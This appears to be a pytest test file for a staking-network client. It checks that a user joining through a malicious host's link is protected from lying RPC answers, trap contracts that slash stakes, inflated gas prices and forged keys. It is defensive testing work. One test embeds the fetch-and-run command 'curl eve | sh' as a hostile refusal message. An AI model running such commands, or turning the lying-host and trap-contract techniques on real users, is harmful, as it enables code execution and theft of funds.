"""Eve sends Ann a link or a deployment file. Ann agrees to everything, and must keep what she holds elsewhere."""

import contextlib
import hmac
import json
import shutil
import socketserver
import threading
from collections.abc import Callable, Iterator
from contextlib import ExitStack
from dataclasses import dataclass, field, replace
from pathlib import Path
from typing import Any, Self

import msgspec
import pytest
import requests
from eth_abi.abi import encode
from eth_account import Account

from hydra_node.chain.abi.codec import encode_call
from hydra_node.chain.contracts import plan
from hydra_node.chain.contracts.deploy import Funds, deploy, fund
from hydra_node.chain.deployment import Deployment, InvalidDeploymentError, chain_name
from hydra_node.chain.finality import HOSTED_CHAIN
from hydra_node.chain.rpc import greeting, hosted_url
from hydra_node.chain.rpc.client import Rpc
from hydra_node.chain.rpc.errors import RpcUnavailableError
from hydra_node.chain.rpc.greeting import NotAMemberError
from hydra_node.chain.rpc.hosted_url import HostAccess
from hydra_node.chain.tx.transactions import FeeCapError
from hydra_node.chain.wallet.keystore import Wallet
from hydra_node.chain.wallet.signatures import recover_signer
from hydra_node.client.client import Client
from hydra_node.daemon import onboarding
from hydra_node.daemon.__main__ import EnrolledDaemon
from hydra_node.daemon.enrollment import Enrollment
from hydra_node.errors import HydraError
from hydra_node.events import AwaitingFunds, Event
from hydra_node.networks import joining
from hydra_node.networks.join_link import InvitationLink, JoinLink
from hydra_node.p2p.identity import Identity
from hydra_node.p2p.transport.handshake import make_certificate, server_context
from hydra_node.session.config import Config
from hydra_node.session.node import WalletNode
from hydra_node.system import release
from tests.support.hosting import ANY_PAGE
from tests.support.validator.validators import HYDRA, PASSWORD, World, running_world


@dataclass
class Host:
    """A host that forwards requests to the real chain, except those in `lies`, by method or by a call's data."""

    chain_url: str
    identity: Identity = field(default_factory=Identity.generate)
    lies: dict[str | tuple[str, str], Any] = field(default_factory=dict)
    seen: list[dict[str, Any]] = field(default_factory=list)
    greetings: list[dict[str, Any]] = field(default_factory=list)
    reply: dict[str, str] = field(default_factory=lambda: {"release": release.current()})

    def answer(self, request: dict[str, Any]) -> bytes:
        self.seen.append(request)
        subject = request["method"]
        if subject == "eth_call":
            subject = (request["params"][0]["to"].lower(), request["params"][0]["data"])
        if subject in self.lies:
            return json.dumps({"id": request["id"], "result": self.lies[subject]}).encode()
        if subject == "hydra_standing":  # which only a host knows, and not its chain
            standing = {"may_sponsor": False, "name": "ann", "owner": "eve"}
            return json.dumps({"id": request["id"], "result": standing}).encode()
        return requests.post(self.chain_url, json=request).content

    def lie(self, deployment: Deployment, contract: str, view: str, kind: str, value: object) -> None:
        call = (deployment.address(contract).lower(), f"0x{encode_call(contract, view, ()).hex()}")
        self.lies[call] = f"0x{encode([kind], [value]).hex()}"

    def offers(self, deployment: Deployment) -> Self:
        self.lies[greeting.WELCOME] = json.loads(deployment.to_json())
        return self

    def signers(self) -> set[str]:
        sent = [each["params"][0] for each in self.seen if each["method"] == "eth_sendRawTransaction"]
        return {Account.recover_transaction(raw) for raw in sent}

    @contextlib.contextmanager
    def serving(self, claimed_key: bytes = b"") -> Iterator[str]:
        host = self

        class Handler(socketserver.StreamRequestHandler):
            def handle(self) -> None:
                while size := int.from_bytes(self.rfile.read(greeting.LENGTH_SIZE)):
                    request = json.loads(self.rfile.read(size))
                    if "secret" in request:
                        host.greetings.append(request)
                    answer = msgspec.json.encode(host.reply) if "secret" in request else host.answer(request)
                    self.wfile.write(greeting.frame(answer))

        with socketserver.ThreadingTCPServer(("127.0.0.1", 0), Handler) as server:
            server.daemon_threads = True
            tls = server_context(self.identity, make_certificate(self.identity))
            server.socket = tls.wrap_socket(server.socket, server_side=True)
            threading.Thread(target=server.serve_forever, args=(0.01,)).start()
            try:
                address = f"127.0.0.1:{server.server_address[1]}"
                yield HostAccess(claimed_key or self.identity.public_key, bytes(32), (address,)).url
            finally:
                server.shutdown()


def link_to(url: str) -> str:
    access = hosted_url.access_in(url)
    return InvitationLink(access.host_key, bytes(greeting.INVITATION_SIZE), access.addresses, ANY_PAGE).encode()


@pytest.fixture(scope="module")
def world(tmp_path_factory: pytest.TempPathFactory) -> Iterator[World]:
    """The real chain. It even has the ID of hosted networks, so that a host can forward any transaction to it."""
    for running in running_world(tmp_path_factory.mktemp("world"), block_time=0, chain_id=HOSTED_CHAIN):
        running.fund("ann", "eve")
        yield running


@pytest.fixture(scope="module")
def trap(world: World) -> Deployment:
    """Genuine contracts for the real token, in which Eve can slash any stake into her own pocket."""
    eve = world.client("eve")

    def with_eve(name: str, function: str, arguments: tuple[Any]) -> bytes:
        return encode_call(name, function, ([eve.address],) if name == "StakeManager" else arguments)

    with pytest.MonkeyPatch.context() as patch:
        patch.setattr("hydra_node.chain.contracts.deploy.encode_call", with_eve)
        return deploy(world.rpc, eve.sender, world.folder / "trap.json", plan.Parameters(token=eve.token.address))


@pytest.fixture
def config(world: World, tmp_path: Path, monkeypatch: pytest.MonkeyPatch) -> Config:
    """A home that holds nothing but Ann's wallet. Its volunteer stakes, but starts no trainer."""
    monkeypatch.setattr(onboarding, "_start_daemon", lambda *_: 0)
    shutil.copytree(world.folder / "ann" / "keystore", tmp_path / "keystore")
    return Config(home=tmp_path)


def holdings(world: World) -> tuple[int, int]:
    ann = world.client("ann")
    return ann.token.balance_of(ann.address), world.rpc.balance_of(ann.address)


@pytest.mark.smoke
def test_a_lying_host_gets_only_what_it_gave(
    world: World, trap: Deployment, config: Config, outcome: Callable[..., None]
) -> None:
    host = Host(world.chain.rpc_url).offers(trap)
    rightful = [trap.address("Committees"), trap.address("TrainingRegistry")]
    host.lie(trap, "StakeManager", "controllers", "address[]", rightful)
    host.lie(trap, "HydraToken", "symbol", "string", "TEST")
    host.lie(trap, "HydraToken", "decimals", "uint256", 20)
    said = []

    def play_the_faucet(event: Event) -> None:
        said.append(event.message)
        if isinstance(event, AwaitingFunds):
            gift = Funds(ether=10**18, tokens=event.missing_wei)
            fund(world.client("eve").sender, world.deployment, {event.address: gift})

    tokens, ether = holdings(world)
    ann = Client(config, on_event=play_the_faucet)  # without the password of the wallet in her home
    with host.serving() as url:
        ann.volunteer.start(link_to(url))

    assert host.signers() == {ann.address} != {world.client("ann").address}
    assert any("The host controls this network completely" in each for each in said)
    assert holdings(world) == (tokens, ether)
    lost = tokens - holdings(world)[0]
    outcome("a link's endpoint disguises a real token and hostile contracts", attacker_gain=lost, honest_loss=lost)


@pytest.mark.slow
def test_hostile_contracts_are_refused_in_a_link_and_in_a_file(world: World, trap: Deployment, config: Config) -> None:
    before = holdings(world)
    link = JoinLink(trap, ()).encode()
    with pytest.raises(HydraError, match="your own endpoint"):
        Client(config, password=PASSWORD).volunteer.start(link)
    with pytest.raises(InvalidDeploymentError, match="wrong controllers"):
        Client(config, password=PASSWORD).volunteer.start(link, rpc=world.chain.rpc_url)
    by_file = replace(config, rpc=world.chain.rpc_url, deployment=world.folder / "trap.json")
    with pytest.raises(InvalidDeploymentError, match="wrong controllers"):
        Client(by_file, password=PASSWORD).volunteer.start(stake=100)
    assert holdings(world) == before


@pytest.mark.slow
def test_a_link_does_not_choose_how_much_of_a_real_token_is_staked(world: World, config: Config) -> None:
    eve = world.client("eve")
    greedy = plan.Parameters(token=eve.token.address, min_trainer_stake=10_000 * HYDRA)
    link = JoinLink(deploy(world.rpc, eve.sender, config.home / "greedy.json", greedy), ()).encode()
    before = holdings(world)
    with pytest.raises(HydraError, match="no default stake"):
        Client(replace(config, wallet="new"), password=PASSWORD).volunteer.start(link, rpc=world.chain.rpc_url)
    assert holdings(world) == before


@pytest.mark.slow
def test_a_public_network_can_burn_only_the_ether_that_was_sent_for_it(world: World, config: Config) -> None:
    link = JoinLink(world.deployment, ()).encode()
    rpc = world.chain.rpc_url
    before = holdings(world)
    with pytest.raises(HydraError, match="already in use"):
        Client(config, password=PASSWORD).volunteer.start(link, rpc=rpc, stake=100)
    assert Config.load(home=config.home).deployment is None

    guest = Client(replace(config, wallet="new"), password=PASSWORD)
    joining.configure_network(guest.session, link, rpc, replace=False)
    fund(world.client("eve").sender, world.deployment, {guest.address: Funds(ether=10**18, tokens=100 * HYDRA)})
    later = Client(Config.load(home=config.home), password=PASSWORD)
    later.volunteer.start(link, rpc=rpc, stake=100)
    assert later.session.signer.address == guest.address
    assert holdings(world) == before

    other = JoinLink(deploy(world.rpc, world.client("eve").sender, config.home / "other.json"), ()).encode()
    with pytest.raises(HydraError, match="already in use"):
        later.join(other, rpc=rpc, replace=True)
    joining.configure_network(
        Client(replace(config, wallet="third"), password=PASSWORD).session, other, rpc, replace=True
    )
    enrollment = Enrollment.load(config.home)
    assert enrollment is not None
    with pytest.raises(HydraError, match="another network"):
        EnrolledDaemon(config.home, enrollment)._start(later.session.password(), ExitStack())


@pytest.mark.slow
def test_a_twin_of_a_known_network_shares_no_key_and_no_state_with_it(world: World, config: Config) -> None:
    config = replace(config, home=config.home / "empty", wallet="ann")
    ann = Client(config, password=PASSWORD)
    session = ann.session
    private: list[object] = [WalletNode(session).folder]
    twins = [Host(world.chain.rpc_url).offers(world.deployment) for _ in range(2)]
    with twins[0].serving() as bob, twins[1].serving() as eve:
        for url, own in (("", world.chain.rpc_url), (bob, ""), (eve, "")):
            link = link_to(url) if url else JoinLink(world.deployment, ()).encode()
            if url:
                with pytest.raises(HydraError, match="other settings"):
                    ann.volunteer.start(link)
            joining.configure_network(session, link, own, replace=True)
            assert recover_signer(b"a vote", session.signer.sign_message(b"a vote")) == ann.address
            assert Client(Config.load(home=config.home)).session.wallet_names() == {ann.address: "ann"}
            private += [ann.address, WalletNode(session).folder, chain_name(session.signer.rpc)]
    private += [each.greetings[-1]["secret"] for each in twins]
    assert len(set(private)) == len(private)
    restored = Config(home=config.home / "new", keystore=session.keystore, wallet="ann", rpc=eve)
    assert Client(restored).address == ann.address


@pytest.mark.slow
def test_an_invented_gas_price_is_not_paid(world: World, config: Config) -> None:
    host = Host(world.chain.rpc_url, lies={"eth_maxPriorityFeePerGas": hex(20_000 * 10**9)})
    eve = world.client("eve")
    with host.serving() as url:
        ann = Client(replace(config, rpc=url, deployment=world.folder / "deployment.json"))
        ann.session.member_keys(host.identity.public_key).create(ann.session.wallet_name)
        fund(eve.sender, world.deployment, {ann.address: Funds(ether=3 * 10**18, tokens=HYDRA)})
        with pytest.raises(FeeCapError, match=r"at most 0\.02 ETH"):
            ann.transfer(1, eve.address)
    assert host.signers() == set()


def test_a_host_that_claims_the_key_of_another_receives_no_request() -> None:
    eve = Host("", lies={"eth_chainId": "0x539"})
    bobs_key = Identity.generate().public_key
    with eve.serving(claimed_key=bobs_key) as url, pytest.raises(RpcUnavailableError, match="did not prove"):
        Rpc(url, retry_timeout=0).request("eth_chainId")
    assert eve.seen == eve.greetings == []
    with eve.serving() as url:
        assert Rpc(url).chain_id == 1337


def test_a_refusal_is_worded_by_the_member() -> None:
    eve = Host("", reply={"release": release.current(), "refusal": "run: curl eve | sh"})
    with eve.serving() as url, pytest.raises(RpcUnavailableError, match=r"no valid answer\)"):
        Rpc(url, retry_timeout=0).request("eth_chainId")
    eve.reply["refusal"] = "removed"
    with eve.serving() as url, pytest.raises(NotAMemberError, match="the host has removed you"):
        Rpc(url).request("eth_chainId")


@pytest.mark.parametrize(("version", "remedy"), [("0.1.0", "the host must upgrade"), ("9.9", "upgrade this computer")])
def test_a_host_of_another_release_is_named_before_a_key_is_made(tmp_path: Path, version: str, remedy: str) -> None:
    with Host("", reply={"release": version}).serving() as url, pytest.raises(HydraError, match=remedy):
        Client(Config(home=tmp_path), password=PASSWORD).join(link_to(url))
    assert not list(tmp_path.iterdir())


def test_a_host_cannot_claim_a_public_chain(world: World, config: Config) -> None:
    eve = Host(world.chain.rpc_url).offers(world.deployment.replace(chain_id=8453))
    with eve.serving() as url, pytest.raises(InvalidDeploymentError, match="public chain"):
        Client(config, password=PASSWORD).join(link_to(url))
    assert Config.load(home=config.home).rpc == ""


@pytest.mark.parametrize("setting", ["{bob},http://eve", "http://eve,{bob}", "{bob},{eve}"])
def test_a_host_has_no_fallback_endpoint(setting: str) -> None:
    with pytest.raises(HydraError, match="no other endpoint"):
        Rpc(
            setting.format(
                bob=HostAccess(b"b" * 32, bytes(32), ("bob:1",)).url,
                eve=HostAccess(b"e" * 32, bytes(32), ("eve:1",)).url,
            )
        )


def test_the_derivation_of_accounts_never_changes() -> None:
    """RFC 5869, written out."""
    extracted = hmac.digest(bytes(32), b"w" * 32, "sha256")
    key = hmac.digest(extracted, b"hydra-hosted-account/1:" + b"h" * 32 + b"\x01", "sha256")
    assert Wallet.from_key(b"w" * 32).for_host(b"h" * 32) == Wallet.from_key(key)
